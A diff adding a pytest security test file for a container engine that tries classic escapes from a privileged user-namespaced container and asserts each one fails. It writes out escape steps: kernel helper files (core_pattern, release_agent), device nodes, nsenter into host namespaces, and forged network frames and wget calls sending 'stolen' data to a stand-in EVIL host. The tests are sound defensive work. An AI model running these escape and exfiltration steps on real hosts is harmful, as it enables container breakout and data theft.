@@ -1,0 +1,327 @@
+"""`--privileged` with `userns=auto`: what such a container can do, and the classic ways out, which must all fail.
+
+Every attempt is harmless if it succeeds: it opens a file without writing, or passes arguments that the kernel refuses.
+tests/programs/test_sandboxes.py runs engines inside.
+"""
+
+from __future__ import annotations
+
+import io
+import json
+import os
+import platform
+import stat
+import tarfile
+from collections.abc import Iterator
+from pathlib import Path
+
+import pytest
+
+from tests.e2e.conftest import clear
+from tests.e2e.security.test_egress import LIST, Box, attack, why
+from tests.e2e.security.test_own_ids import BASE, HOST_PROGRAMS, OWN, refusal, shell
+from tests.e2e.security.test_user_namespaces import copy_of_etc
+from tests.support.engine import ROOT, Engine, running_engine
+from tests.support.images import busybox_layer, image_of
+from tests.support.network.internet import EVIL, Internet, engine_with_internet
+
+pytestmark = pytest.mark.root
+SANDBOX = ("--privileged", *OWN)
+IS_V2 = os.path.exists("/sys/fs/cgroup/cgroup.controllers")
+MEMORY, PIDS, FREEZER = (f"/sys/fs/cgroup{'' if IS_V2 else name}" for name in ("/memory", "/pids", "/freezer"))
+MEMORY_MAX = "memory.max" if IS_V2 else "memory.limit_in_bytes"
+LIMITS = ("--memory=64m", "--memory-swap=64m", "--pids-limit=50", "--cpus=0.5")
+AS_AN_ENGINE = """
+if [ -e /sys/fs/cgroup/cgroup.controllers ]; then
+    mkdir /sys/fs/cgroup/init
+    for pid in 1 $$; do echo $pid > /sys/fs/cgroup/init/cgroup.procs; done
+    echo +memory +pids > /sys/fs/cgroup/cgroup.subtree_control
+fi
+"""
+"""What an engine does first on cgroup v2."""
+
+
+@pytest.fixture(scope="module")
+def internet(tmp_path_factory: pytest.TempPathFactory) -> Iterator[Internet]:
+    ids = f"ishmael:{BASE}:{1 << 20}\n"
+    with engine_with_internet(etc=copy_of_etc(tmp_path_factory.mktemp("ids") / "etc", subuid=ids, subgid=ids)) as net:
+        yield net
+
+
+@pytest.fixture
+def engine(internet: Internet) -> Iterator[Engine]:
+    yield internet.engine
+    clear(internet.engine)
+    assert "Traceback" not in internet.engine.log.read_text()
+
+
+def start(engine: Engine, name: str, *options: str) -> int:
+    """Start a sandbox, and return its pid."""
+    engine.cli("run", "-d", "--name", name, *SANDBOX, *options, "busybox", "sleep", "1000")
+    return engine.json(f"/containers/{name}/json")["State"]["Pid"]
+
+
+def inside(engine: Engine, name: str, script: str) -> list[str]:
+    """Run a script that must succeed, and return the words of its output."""
+    return engine.out("exec", name, "sh", "-ec", script).split()
+
+
+def cgroups_of(container_id: str) -> list[Path]:
+    return [path for parent in ("*/docker", "docker", "*.slice") for path in _below(f"{parent}/*{container_id}*")]
+
+
+def _below(pattern: str) -> Iterator[Path]:
+    return Path("/sys/fs/cgroup").glob(pattern)
+
+
+def test_it_has_all_rights_in_its_own_namespaces(engine: Engine) -> None:
+    """WIN-47: mounts, namespaces, links, sysctls and cgroups, as an engine needs them."""
+    start(engine, "job", "-v", "/data")
+    script = f"""{AS_AN_ENGINE}
+        cd /data; mkdir lower upper work root; cp -a /bin lower
+        mount -t overlay -o lowerdir=lower,upperdir=upper,workdir=work,userxattr overlay root; mkdir root/proc root/old
+        unshare -mpnf sh -ec 'mount -t proc proc root/proc; cd root; pivot_root . old; cat /proc/1/comm'
+        ip link add inner type bridge; echo 1 > /proc/sys/net/ipv4/ip_forward
+        mkdir {MEMORY}/inner; echo 33554432 > {MEMORY}/inner/{MEMORY_MAX}; echo $$ > {MEMORY}/inner/cgroup.procs
+        grep -c :/inner /proc/self/cgroup; awk '{{print $2}}' /proc/self/uid_map
+    """
+    program, cgroups, root = inside(engine, "job", script)
+    assert (program in ("sh", "cat"), cgroups, int(root) >= BASE) == (True, "1", True)
+    assert engine.out("exec", "--privileged", "job", "id", "-u") == "0"
+
+
+def test_it_has_only_harmless_devices(engine: Engine) -> None:
+    """WIN-47: no disk and no /dev/mem, not by mknod, by devtmpfs, or as a node in its image."""
+    disk = next(Path("/sys/class/block").iterdir()).joinpath("dev").read_text()
+    layer = io.BytesIO()
+    with tarfile.open(fileobj=layer, mode="w") as tar:
+        for name, kind, numbers in (("disk", tarfile.BLKTYPE, disk), ("kmsg", tarfile.CHRTYPE, "1:11")):
+            node = tarfile.TarInfo(name)
+            node.type, node.mode = kind, 0o666
+            node.devmajor, node.devminor = map(int, numbers.split(":"))
+            tar.addfile(node)
+    image = image_of(busybox_layer(), layer.getvalue(), Env=["PATH=/bin"])
+    assert engine.request("POST", "/images/load", image.docker_archive("nodes:latest"))[0] == 200
+    script = f"""
+        find /dev -type b -o -type c
+        mknod /dev/disk b {disk.strip().replace(":", " ")} && echo mknod
+        mknod /dev/mem c 1 1 && echo mem
+        mkdir /host; mount -t devtmpfs none /host && echo devtmpfs
+        for file in /sys/fs/cgroup/devices/devices.allow; do echo a > $file && echo allowed; done
+        for node in /disk /kmsg; do (: < $node) && echo $node; done
+        for node in /dev/fuse /dev/net/tun; do [ ! -e $node ] || (: <> $node) || echo closed; done
+    """
+    usual = {f"/dev/{name}" for name in ("null", "zero", "full", "random", "urandom", "tty", "pts/ptmx")}
+    harmless = set(filter(os.path.exists, ("/dev/fuse", "/dev/net/tun")))
+    assert set(engine.out("run", "--rm", *SANDBOX, "nodes", "sh", "-c", script).split()) == usual | harmless
+    engine.cli("rmi", "nodes")
+
+
+def test_it_cannot_make_the_kernel_run_a_program(engine: Engine) -> None:
+    """WIN-47: `core_pattern`, `modprobe`, `uevent_helper` and `release_agent`, also through mounts of its own."""
+    script = """
+        mkdir /p /s /c /n /d; mount -t proc proc /p; mount -t sysfs sysfs /s
+        mount -t cgroup -o memory cgroup /c; mount -t debugfs none /d && echo debugfs
+        for file in /proc/sys/kernel/core_pattern /p/sys/kernel/core_pattern /p/sys/kernel/modprobe \
+            /p/sys/kernel/hotplug /p/sysrq-trigger /p/sys/vm/drop_caches /sys/kernel/uevent_helper \
+            /s/kernel/uevent_helper /s/class/mem/null/uevent /sys/fs/cgroup/*/release_agent /c/release_agent; do
+            [ -e $file ] && (: >> $file) && echo $file
+        done
+        for file in /p/kcore /p/kmsg /p/kpageflags; do (: < $file) && echo $file; done
+        mount -t cgroup -o none,name=escape cgroup /n && echo hierarchy
+        [ -e /p/self ] && [ -e /s/kernel ] && echo mounted
+    """
+    assert shell(engine, script, *SANDBOX) == ["mounted"]
+
+
+def test_modules_bpf_and_file_handles_are_refused(engine: Engine) -> None:
+    """WIN-47: by the seccomp profile, before the kernel looks at the arguments."""
+    tables = json.loads((ROOT / "engine/drivers/linux/seccomp/data/syscalls.json").read_text())
+    numbers = tables[f"SCMP_ARCH_{platform.machine().upper()}"]
+    expected = dict.fromkeys(("init_module", "finit_module", "delete_module", "bpf", "perf_event_open"), "EPERM")
+    expected |= dict.fromkeys(("open_by_handle_at", "kexec_load", "io_uring_setup", "userfaultfd"), "EPERM")
+    expected |= {"keyctl": "ENOSYS", "pivot_root": "EFAULT"}
+    program = f"""
+import ctypes, errno
+for number in {[numbers[name] for name in expected]}:
+    ctypes.CDLL(None, use_errno=True).syscall(number, *[ctypes.c_long(-1)] * 5)
+    print(errno.errorcode[ctypes.get_errno()])
+"""
+    start(engine, "job", *HOST_PROGRAMS)
+    results = engine.out("exec", "--privileged", "job", "/usr/bin/python3", "-c", program).split()
+    assert dict(zip(expected, results, strict=True)) == expected
+
+
+def test_it_cannot_raise_its_limits_and_harms_no_other(engine: Engine) -> None:
+    """WIN-47: it lifts every limit that it finds, then fills its memory and its table of processes."""
+    start(engine, "other", *LIMITS)
+    start(engine, "job", *LIMITS)
+    lift = """
+        mkdir /again; mount -t cgroup2 none /again
+        for file in $(find /sys/fs/cgroup /again -name '*.max' -o -name 'memory*limit_in_bytes' | sort -r); do
+            echo max > $file || echo -1 > $file
+        done
+        echo -1000 > /proc/self/oom_score_adj && echo protected
+        dd if=/dev/zero of=/dev/null bs=200M count=1; echo $?
+    """
+    assert engine.out("exec", "job", "sh", "-c", lift).split() == ["137"]
+    # The number of processes is bounded even if the limit does not hold.
+    bomb = "for i in $(seq 200); do sleep 1000 > /dev/null 2>&1 & done"
+    assert "can't fork" in engine.cli("exec", "job", "sh", "-c", bomb, check=False).stderr
+    stats = engine.json("/containers/job/stats?stream=0&one-shot=1")
+    assert 40 < stats["pids_stats"]["current"] <= stats["pids_stats"]["limit"] == 50
+    assert stats["memory_stats"]["limit"] == 64 << 20
+    assert inside(engine, "other", "dd if=/dev/zero of=/dev/null bs=30M count=1; sleep 0 & wait; echo well") == ["well"]
+
+
+def test_limits_of_disks_hold_because_it_cannot_leave_their_cgroup(engine: Engine) -> None:
+    """On v1, they do not apply to the cgroups below."""
+    script = "mkdir /b; mount -t cgroup -o blkio none /b && mkdir /b/free && echo left; ls -d /sys/fs/cgroup/blkio"
+    assert shell(engine, script, *SANDBOX) == []
+
+
+def test_it_cannot_reach_the_files_of_another(engine: Engine, tmp_path: Path) -> None:
+    """WIN-47: not even if a mistake has mounted the engine's data or the host's /proc. Read-only stays read-only."""
+    pid = start(engine, "other", "-v", "theirs:/data")
+    inside(engine, "other", "echo secret > /data/file")
+    tmp_path.chmod(0o777)
+    mounts = ("-v", f"{engine.data_root}:/engine", "-v", "/proc:/host", "-v", f"{tmp_path}:/shared:ro")
+    script = f"""
+        find /engine -name file; cat /host/{pid}/root/data/file; nsenter -m/host/{pid}/ns/mnt echo entered
+        nsenter -n/host/1/ns/net echo entered; mount -o remount,bind,rw /shared; touch /shared/file && echo written
+    """
+    assert shell(engine, script, *SANDBOX, *mounts) == []
+
+
+def test_docker_cp_does_not_lend_it_the_rights_of_the_host(engine: Engine) -> None:
+    """It can mount the kernel's files, which only their owner protects, at the paths that are copied."""
+    start(engine, "job")
+    inside(
+        engine, "job", "touch /result; mount --bind /proc/vmallocinfo /result; mkdir /in; mount --bind /sys/power /in"
+    )
+    status, body = engine.request("GET", "/containers/job/archive?path=/result")
+    assert status != 200 or b"vmalloc" not in body
+    before = os.stat("/sys/power")
+    archive = io.BytesIO()
+    with tarfile.open(fileobj=archive, mode="w") as tar:
+        folder = tarfile.TarInfo("in")
+        folder.type, folder.mode = tarfile.DIRTYPE, stat.S_IMODE(before.st_mode)
+        tar.addfile(folder)
+    try:
+        engine.request("PUT", "/containers/job/archive?path=/", archive.getvalue())
+        assert os.stat("/sys/power").st_uid == before.st_uid
+    finally:
+        os.chown("/sys/power", before.st_uid, before.st_gid)
+
+
+def test_its_frames_and_links_do_not_get_past_the_list(engine: Engine, internet: Internet) -> None:
+    """WIN-47: forged frames, a macvlan on its own interface, and one on the host's."""
+    engine.cli("network", "create", "--ipv6", "dual")
+    peer = Box(engine, "peer", "", "dual", "--sysctl", "net.ipv4.ip_forward=1")
+    box = Box(engine, "box", LIST, "dual", *SANDBOX)
+    assert box.reaches(peer.address6, 80)
+    assert [name for name, leaks in attack(box, peer, internet).items() if leaks] == []
+    as_its_root = f"nsenter --user=/proc/{box.pid}/ns/user"
+    with internet.tap() as frames:
+        box.run(f"{as_its_root} ip link add link eth0 name forged up type macvlan")
+        box.run(f"{as_its_root} ip route add {EVIL} via {box.gateway} dev forged onlink")
+        box.run(f"{as_its_root} ip neighbour add {box.gateway} dev forged lladdr {box.gateway_mac().hex(':')}")
+        box.send(b"stolen", EVIL)
+    assert b"stolen" not in frames
+    uplink = engine.in_namespace("ip", "link", "show", "cable0").stdout.partition(":")[0]
+    assert "link-netns" in box.run("ip link show eth0")
+    escape = f"{as_its_root} ip link add link if{uplink} name escape link-netnsid 0 type macvlan"
+    assert (
+        "not permitted"
+        in engine.in_namespace("nsenter", f"--net=/proc/{box.pid}/ns/net", *escape.split(), check=False).stderr
+    )
+
+
+def test_the_list_holds_for_a_network_inside_also_for_names(engine: Engine) -> None:
+    """WIN-47: an inner container gets the sandbox's name server, which therefore has no loopback address."""
+    box = Box(engine, "box", LIST, "bridge", *SANDBOX)
+    engine.cli("exec", "-d", "box", "unshare", "-n", "sh", "-c", "echo $$ > /inner; exec sleep 1000")
+    (inner,) = engine.wait_for(lambda: inside(engine, "box", "cat /inner || true"))
+    box.run("ip link add outer type veth peer name inner")
+    box.run("nft add table nat ; add chain nat out { type nat hook postrouting priority 100 ; }")
+    box.run("nft add rule nat out oifname eth0 masquerade")
+    script = f"""
+        echo 1 > /proc/sys/net/ipv4/ip_forward; ip link set inner netns {inner}
+        ip address add 10.1.0.1/24 dev outer; ip link set outer up
+        nsenter -t {inner} -n sh -c '
+            ip address add 10.1.0.2/24 dev inner; ip link set inner up; ip route add default via 10.1.0.1
+            for host in example.com example.org {EVIL}; do wget -qO- http://$host/ 2>&1; done; true'
+    """
+    output = " ".join(inside(engine, "box", script))
+    assert output.startswith("hello wget: bad address 'example.org' wget: can't connect"), output
+    engine.cli("kill", "box")
+    assert f"{EVIL}:80" in why(engine, "box")
+    assert "example.org" in why(engine, "box")
+
+
+def test_it_is_managed_like_any_container_and_leaves_nothing(engine: Engine, tmp_path: Path) -> None:
+    """WIN-47: exec, top, cp, update, pause and stop, although it has frozen a cgroup of its own."""
+    start(engine, "job", "--memory=64m")
+    container_id = engine.json("/containers/job/json")["Id"]
+    freeze = f"echo 1 > {FREEZER}/a/cgroup.freeze" if IS_V2 else f"echo FROZEN > {FREEZER}/a/freezer.state"
+    script = f"""{AS_AN_ENGINE}
+        mkdir -p {FREEZER}/a/b; sleep 2000 < /dev/null > /dev/null 2>&1 &
+        until grep -q 2000 /proc/$!/cmdline; do :; done
+        echo $! > {FREEZER}/a/b/cgroup.procs; {freeze}; echo result > /result
+    """
+    inside(engine, "job", script)
+    assert "sleep 2000" in engine.out("top", "job")
+    engine.cli("cp", "job:/result", str(tmp_path))
+    engine.cli("cp", str(tmp_path / "result"), "job:/copy")
+    for command in (("update", "--memory=96m"), ("pause",), ("unpause",)):
+        engine.cli(*command, "job")
+    assert inside(engine, "job", "cat /copy") == ["result"]
+    assert engine.json("/containers/job/stats?stream=0&one-shot=1")["memory_stats"]["limit"] == 96 << 20
+    assert cgroups_of(container_id)
+    engine.cli("restart", "-t", "0", "job")
+    inside(engine, "job", script)
+    engine.cli("rm", "-f", "job")
+    engine.wait_for(lambda: not cgroups_of(container_id))
+
+
+def test_what_would_give_it_the_host_is_refused(engine: Engine) -> None:
+    for option in ("--cgroupns=host", "--network=host", "--pid=host", "--userns=host"):
+        assert "conflicting options: userns=auto and the host's" in refusal(
+            engine, "create", *SANDBOX, option, "busybox"
+        )
+
+
+def test_an_export_does_not_read_what_it_has_mounted_on_its_root(engine: Engine) -> None:
+    """An export reads as the host's root, so it must not see the kernel's files."""
+    start(engine, "job")
+    inside(engine, "job", "mkdir /t; mount -t proc proc /t; mount --bind /t/tty /")
+    status, body = engine.request("GET", "/containers/job/export")
+    assert status == 200
+    with tarfile.open(fileobj=io.BytesIO(body)) as tar:
+        assert "bin/sh" in tar.getnames()
+
+
+def test_the_hosts_user_namespace_has_a_right_of_its_own(tmp_path: Path) -> None:
+    """WIN-47: if containers get a range by default, also in another spelling of the request."""
+    rules = [
+        {"containers": ["admin"], "allow": ["container.*"]},
+        {"containers": ["*"], "allow": ["container.create"]},
+    ]
+    config = tmp_path / "daemon.json"
+    config.write_text(json.dumps({"default-userns-mode": "auto", "authorization-rules": rules}))
+    ids = f"ishmael:{BASE}:{1 << 20}\n"
+    with running_engine(f"--config-file={config}", etc=copy_of_etc(tmp_path / "etc", subuid=ids, subgid=ids)) as engine:
+
+        def create(client: str, host_config: str) -> str:
+            body = f'{{"Image":"busybox","Cmd":["true"],"hostconfig":{{{host_config}}}}}'
+            program = (
+                "import socket, sys; s = socket.socket(socket.AF_UNIX); s.connect('/sock'); "
+                "s.sendall(sys.argv[1].encode()); print(s.makefile().read())"
+            )
+            head = f"POST /containers/create HTTP/1.0\r\nContent-Type: application/json\r\nContent-Length: {len(body)}"
+            options = ("--rm", "--name", client, "--userns=host", "-v", f"{engine.socket}:/sock", *HOST_PROGRAMS)
+            return engine.out("run", *options, "busybox", "/usr/bin/python3", "-c", program, f"{head}\r\n\r\n{body}")
+
+        assert '"Id"' in create("runner", '"Privileged":true')
+        assert "no rule allows container.host-userns" in create("other", '"usernsMODE":"host"')
+        assert '"Id"' in create("admin", '"UsernsMode":"host"')
